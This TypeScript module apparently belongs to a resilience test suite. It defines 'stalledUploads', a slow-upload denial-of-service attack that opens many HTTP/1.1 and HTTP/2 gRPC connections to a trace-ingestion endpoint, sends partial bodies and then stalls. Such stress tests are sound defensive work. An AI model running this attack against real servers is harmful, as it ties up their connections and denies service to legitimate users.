import { type Attack, closed, keepUp, open, pour, times } from '../attack.ts';
import { endHeaders, frame, frameTypes, greeting, grpcHeaders, grpcPaths, requestHeaders } from '../http2-bytes.ts';

const piece = Buffer.alloc(16 << 10);
const announced = 60_000_000;

/** Sends a part of large requests, and then nothing. */
export const stalledUploads: Attack = (port, signal) =>
  keepUp(signal, { tasks: 20, pauseMs: 200 }, async (number) => {
    const socket = open(port, signal);
    if (number % 2 === 0) {
      socket.write(
        `POST /v1/traces HTTP/1.1\r\nhost: localhost\r\ncontent-type: application/json\r\ncontent-length: ${announced}\r\n\r\n`,
      );
      await pour(
        socket,
        times(200, () => piece),
      );
    } else {
      socket.write(greeting);
      const first = Buffer.concat([Buffer.of(0, 3, 0, 0, 0), piece.subarray(5)]);
      for (const [i, path] of grpcPaths.entries()) {
        const stream = 2 * i + 1;
        socket.write(frame(frameTypes.headers, stream, requestHeaders(path, grpcHeaders), endHeaders));
        await pour(
          socket,
          times(3, (part) => frame(frameTypes.data, stream, part === 0 ? first : piece)),
        );
      }
    }
    await closed(socket, signal, 30_000);
  });
